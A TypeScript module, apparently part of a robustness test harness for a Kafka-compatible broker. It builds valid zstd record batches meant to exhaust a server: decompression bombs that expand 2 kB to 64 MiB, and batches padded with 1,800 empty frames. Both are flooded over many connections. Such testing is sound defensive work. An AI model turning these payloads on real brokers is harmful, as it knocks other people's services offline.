import { zstdCompressSync } from "node:zlib";
import { crc32c } from "@sordini/base";
import { BatchBuilder, type Compression } from "@sordini/records";
import type { Attack, Target } from "../attack.ts";
import { flood, repeated } from "./floods.ts";
import { kafkaProduceRequest } from "./requests.ts";

// Attacks with valid record batches that cost far more to process than their size suggests.

const mebibyte = 1 << 20;
const emptyFrame = Buffer.from("28b52ffd2000010000", "hex");

export const tinyFrames: Attack = {
  name: "tiny-frames",
  description:
    "16 KiB zstd batches, each with one frame that holds a record and 1,800 empty frames",
  goodValueBytes: 48 << 10,
  run: (target) => {
    const frames = Buffer.concat(Array.from({ length: 1800 }, () => emptyFrame));
    const batch = zstdBatch("x", (bytes) => Buffer.concat([zstdCompressSync(bytes), frames]));
    return produceEach(target, { batch, connections: 4, perWrite: 64 });
  },
};

export const decompressionBombs: Attack = {
  name: "decompression-bombs",
  description: "30 connections send 2 kB zstd batches that decompress to 64 MiB",
  goodValueBytes: 48 << 10,
  run: (target) => {
    const value = Buffer.alloc(64 * mebibyte - 1024);
    const batch = zstdBatch(value, (bytes) => zstdCompressSync(bytes));
    return produceEach(target, { batch, connections: 30, perWrite: 1 });
  },
};

function zstdBatch(value: Uint8Array | string, compress: (bytes: Uint8Array) => Uint8Array) {
  const builder = new BatchBuilder({ bytesMax: 65 * mebibyte });
  builder.append({ value }, Date.now());
  const compression: Compression = {
    compress: (_, bytes) => compress(bytes),
    decompress: (_, bytes) => bytes,
  };
  return builder.build({ crc32c, compressWith: { codec: "zstd", compression } });
}

function produceEach(
  target: Target,
  options: {
    readonly batch: Uint8Array;
    readonly connections: number;
    readonly perWrite: number;
  },
): Promise<string> {
  const first = { ...target, partitions: target.partitions.slice(0, 1) };
  const bytes = repeated(kafkaProduceRequest(first, options.batch), options.perWrite);
  return flood(target, { connections: options.connections, next: () => bytes });
}

export const batchAttacks: readonly Attack[] = [tinyFrames, decompressionBombs];
